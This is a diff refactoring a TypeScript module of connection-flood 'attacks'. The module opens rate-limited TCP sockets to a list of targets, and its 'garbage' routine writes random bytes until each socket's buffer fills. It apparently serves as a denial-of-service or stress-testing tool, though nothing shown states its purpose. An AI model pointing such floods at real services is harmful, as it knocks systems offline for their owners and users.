@@ -2,29 +2,29 @@
 
 import { randomBytes } from 'node:crypto';
 import { connect, type Socket } from 'node:net';
-import { type Attack, type Order, placeOf, repeat } from './attack.ts';
+import { type Attack, type AttackConfig, hostAndPort, repeatAtRate } from './attack.ts';
 
 const nonceBytes = 24;
 
-/** Opens connections, at most `atOnce` at a time, and does something with each. */
+/** Opens connections, at most `maxOpen` at a time, and does something with each. */
 function flood(
   perSecond: number,
-  atOnce: number,
-  use: (socket: Socket, n: number) => void,
+  maxOpen: number,
+  onConnect: (socket: Socket, n: number) => void,
 ): Attack {
-  return async ({ targets, from }: Order) =>
+  return async ({ targets, from }: AttackConfig) =>
     async (signal) => {
       const open = new Set<Socket>();
-      const struck = await repeat(signal, perSecond, (n) => {
-        if (open.size >= atOnce) return;
+      const attempts = await repeatAtRate(signal, perSecond, (n) => {
+        if (open.size >= maxOpen) return;
         const target = targets[n % targets.length] ?? '';
-        const socket = connect({ ...placeOf(target), localAddress: from });
+        const socket = connect({ ...hostAndPort(target), localAddress: from });
         open.add(socket);
         socket.on('error', () => {}).on('close', () => open.delete(socket));
-        socket.once('connect', () => use(socket, n));
+        socket.once('connect', () => onConnect(socket, n));
       });
       for (const socket of open) socket.destroy();
-      return struck;
+      return attempts;
     };
 }
 
@@ -39,11 +39,11 @@ export const slow: Attack = flood(500, 2000, (socket) => {
 
 /** The length of a handshake under another key, and then as much again as the socket takes. */
 export const garbage: Attack = flood(200, 100, (socket) => {
-  const more = (): void => {
+  const writeUntilFull = (): void => {
     while (!socket.destroyed && socket.write(randomBytes(64 * 1024)));
   };
-  socket.on('drain', more);
-  more();
+  socket.on('drain', writeUntilFull);
+  writeUntilFull();
 });
 
 /** A whole handshake under a key of its own, again and again. */
